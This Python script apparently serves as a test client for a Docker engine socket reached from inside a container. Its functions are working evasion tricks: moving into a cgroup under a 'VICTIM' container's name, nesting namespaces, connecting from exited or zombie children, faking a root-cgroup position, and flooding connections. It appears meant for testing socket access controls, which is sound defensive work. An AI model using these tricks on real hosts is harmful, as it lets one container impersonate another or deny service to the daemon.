"""A client of the engine's socket that runs inside a container, with the host's Python and only its standard library.

`python3 socket_client.py TRICK METHOD PATH` sends one request after a trick, and prints the response's body.
"""

from __future__ import annotations

import ctypes
import glob
import os
import socket
import sys
import threading
import time

SOCKET = "/var/run/docker.sock"
CLONE_NEWNS, CLONE_NEWCGROUP, CLONE_NEWUSER, CLONE_NEWPID = 0x20000, 0x2000000, 0x10000000, 0x20000000
libc = ctypes.CDLL(None, use_errno=True)


def connect() -> socket.socket:
    sock = socket.socket(socket.AF_UNIX)
    sock.connect(SOCKET)
    return sock


def ask(sock: socket.socket, method: str, path: str) -> None:
    sock.sendall(f"{method} {path} HTTP/1.0\r\nContent-Length: 0\r\n\r\n".encode())
    print(sock.makefile("rb").read().partition(b"\r\n\r\n")[2].decode(), flush=True)


def plain(method: str, path: str) -> None:
    ask(connect(), method, path)


def child_cgroup(method: str, path: str) -> None:
    """Move into `docker/$VICTIM` below the container's own cgroup, in every hierarchy that allows it."""
    moved = 0
    for procs in glob.glob("/sys/fs/cgroup/cgroup.procs") or glob.glob("/sys/fs/cgroup/*/cgroup.procs"):
        if "cpuset" not in procs:
            folder = f"{os.path.dirname(procs)}/docker/{os.environ['VICTIM']}"
            os.makedirs(folder, exist_ok=True)
            with open(f"{folder}/cgroup.procs", "w") as file:
                moved += file.write("0")
    assert moved
    plain(method, path)


def nested_namespaces(method: str, path: str) -> None:
    assert libc.unshare(CLONE_NEWUSER | CLONE_NEWNS | CLONE_NEWCGROUP | CLONE_NEWPID) == 0, ctypes.get_errno()
    if os.fork():
        os.wait()
    else:
        plain(method, path)


def _connected_by_child(wait_flags: int) -> socket.socket:
    sock = socket.socket(socket.AF_UNIX)
    if (child := os.fork()) == 0:
        sock.connect(SOCKET)
        os._exit(0)
    os.waitid(os.P_PID, child, os.WEXITED | wait_flags)
    return sock


def exited(method: str, path: str) -> None:
    ask(_connected_by_child(0), method, path)


def zombie(method: str, path: str) -> None:
    ask(_connected_by_child(os.WNOWAIT), method, path)


def first_thread_exited(method: str, path: str) -> None:
    """The process continues, but cgroup v1 shows it in the root cgroup."""

    def state() -> str:
        with open("/proc/self/stat") as stat:
            return stat.read().rpartition(")")[2].split()[0]

    def proceed() -> None:
        while state() != "Z":
            time.sleep(0.01)
        plain(method, path)
        os._exit(0)

    threading.Thread(target=proceed).start()
    libc.syscall({"x86_64": 60, "aarch64": 93}[os.uname().machine], 0)  # exit(2) ends only this thread


def flood(method: str, path: str) -> None:
    """Open more connections than allowed, send a request on each, read nothing, and keep them."""
    connections = []
    for _ in range(int(os.environ["CONNECTIONS"])):
        connections.append(sock := connect())
        try:
            sock.sendall(f"{method} {path} HTTP/1.1\r\nHost: x\r\n\r\n".encode())
            sock.recv(1, socket.MSG_PEEK)
        except OSError:
            continue
    print("flooded", sum(b" 200 " in _first_bytes(sock) for sock in connections), flush=True)
    time.sleep(1000)


def _first_bytes(sock: socket.socket) -> bytes:
    try:
        return sock.recv(20, socket.MSG_PEEK)
    except OSError:
        return b""


if __name__ == "__main__":
    globals()[sys.argv[1]](*sys.argv[2:])
